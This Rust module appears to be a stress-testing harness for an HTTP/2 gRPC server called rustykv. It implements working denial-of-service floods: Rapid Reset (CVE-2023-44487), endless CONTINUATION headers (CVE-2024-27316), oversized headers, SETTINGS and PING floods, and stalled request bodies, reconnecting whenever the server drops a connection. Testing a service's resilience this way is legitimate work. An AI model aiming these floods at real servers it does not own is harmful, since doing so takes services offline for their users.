//! Floods of HTTP/2 frames over established connections, as fast as the node accepts them. When the node
//! closes a connection, the flood continues on a new one.

use std::io;
use std::time::{Duration, Instant};

use super::wire::{self, Wire};
use crate::http2::{CONTINUATION, DATA, END_HEADERS, HEADERS, PING, RST_STREAM, SETTINGS, encode, headers};
use crate::tls::TlsClient;

/// The number of frames, or pairs of frames, in one write.
const BATCH: u32 = 64;
/// The largest frame that every HTTP/2 receiver accepts.
const FRAME_BYTES: usize = 16 << 10;
/// The pause after a connection has failed.
const RECONNECT_PAUSE: Duration = Duration::from_millis(20);

/// The kind of frames that a flood sends.
#[derive(Clone, Copy, Debug, PartialEq, Eq)]
pub enum Flood {
    /// Headers of 256 KiB.
    OversizedHeaders,
    /// Headers that never end (CVE-2024-27316).
    EndlessHeaders,
    /// Calls that are cancelled at once (CVE-2023-44487).
    RapidReset,
    Settings,
    Pings,
    /// Calls with a body that never ends.
    EndlessBodies,
}

/// The totals of a flood.
#[derive(Clone, Copy, Debug, Default)]
pub struct FloodStats {
    pub connections: u64,
    /// Connections that the node refused, closed or stopped reading.
    pub ended: u64,
    pub frames: u64,
    pub bytes: u64,
}

impl Flood {
    pub const ALL: [Flood; 6] = [
        Flood::OversizedHeaders,
        Flood::EndlessHeaders,
        Flood::RapidReset,
        Flood::Settings,
        Flood::Pings,
        Flood::EndlessBodies,
    ];

    /// Floods the node for `time`.
    pub async fn run(self, tls: TlsClient, node: String, time: Duration) -> FloodStats {
        let end = Instant::now() + time;
        let mut stats = FloodStats::default();
        while Instant::now() < end {
            stats.connections += 1;
            if self.send_frames(&tls, &node, end, &mut stats).await.is_err() {
                stats.ended += 1;
                tokio::time::sleep(RECONNECT_PAUSE).await;
            }
        }
        stats
    }

    /// Sends frames on one connection until `end`. Returns an error if the connection fails before that.
    async fn send_frames(
        self,
        tls: &TlsClient,
        node: &str,
        end: Instant,
        stats: &mut FloodStats,
    ) -> io::Result<()> {
        let mut wire = Wire::open(tls, node).await?;
        let mut stream = 1;
        let mut is_first = true;

        while Instant::now() < end {
            let (bytes, frames) = self.batch(&mut stream, is_first);
            is_first = false;
            wire.send(&bytes).await?;
            stats.frames += u64::from(frames);
            stats.bytes += bytes.len() as u64;

            if wire.is_ended().await {
                return Err(io::ErrorKind::ConnectionReset.into());
            }
        }
        Ok(())
    }

    /// Encodes the frames of one write, and returns them with the count to add to `FloodStats::frames`.
    /// `stream` is the next unused stream id, and `is_first` marks the first write of a connection.
    fn batch(self, stream: &mut u32, is_first: bool) -> (Vec<u8>, u32) {
        let mut bytes = Vec::new();
        let block = headers("/rustykv.v1.Trust/Admit", None);

        match self {
            Flood::OversizedHeaders => {
                bytes.extend(encode(HEADERS, 0, *stream, &block));
                for number in 0..16 {
                    let flags = if number == 15 { END_HEADERS } else { 0 };
                    bytes.extend(encode(
                        CONTINUATION,
                        flags,
                        *stream,
                        &wire::header(number, FRAME_BYTES - 64),
                    ));
                }
                *stream += 2;
                (bytes, 17)
            }
            Flood::EndlessHeaders => {
                if is_first {
                    bytes.extend(encode(HEADERS, 0, 1, &block));
                }
                for number in 0..BATCH {
                    // The frames are small, because the cost lies in their number.
                    bytes.extend(encode(CONTINUATION, 0, 1, &wire::header(number.into(), 1)));
                }
                (bytes, BATCH)
            }
            Flood::RapidReset => {
                for _ in 0..BATCH {
                    bytes.extend(encode(HEADERS, END_HEADERS, *stream, &block));
                    bytes.extend(encode(RST_STREAM, 0, *stream, &8u32.to_be_bytes()));
                    *stream += 2;
                }
                (bytes, 2 * BATCH)
            }
            Flood::Settings => {
                // SETTINGS_MAX_CONCURRENT_STREAMS, which costs the receiver nothing but the acknowledgement.
                for number in 0..BATCH {
                    bytes.extend(encode(
                        SETTINGS,
                        0,
                        0,
                        &[&[0, 3][..], &(100 + number).to_be_bytes()].concat(),
                    ));
                }
                (bytes, BATCH)
            }
            Flood::Pings => {
                for number in 0..BATCH {
                    bytes.extend(encode(PING, 0, 0, &u64::from(number).to_be_bytes()));
                }
                (bytes, BATCH)
            }
            Flood::EndlessBodies => {
                if is_first {
                    // The announced length is the longest that a node accepts for this call, so that the node
                    // waits for the end of the message.
                    let prefix = [&[0][..], &(16u32 << 10).to_be_bytes()].concat();
                    for _ in 0..BATCH {
                        bytes.extend(encode(HEADERS, END_HEADERS, *stream, &block));
                        bytes.extend(encode(DATA, 0, *stream, &prefix));
                        *stream += 2;
                    }
                }
                for number in 0..BATCH {
                    bytes.extend(encode(DATA, 0, 1 + 2 * number, &[0]));
                }
                (bytes, BATCH)
            }
        }
    }
}

impl FloodStats {
    /// Returns the sum of both floods' totals.
    pub fn and(self, other: FloodStats) -> FloodStats {
        FloodStats {
            connections: self.connections + other.connections,
            ended: self.ended + other.ended,
            frames: self.frames + other.frames,
            bytes: self.bytes + other.bytes,
        }
    }
}
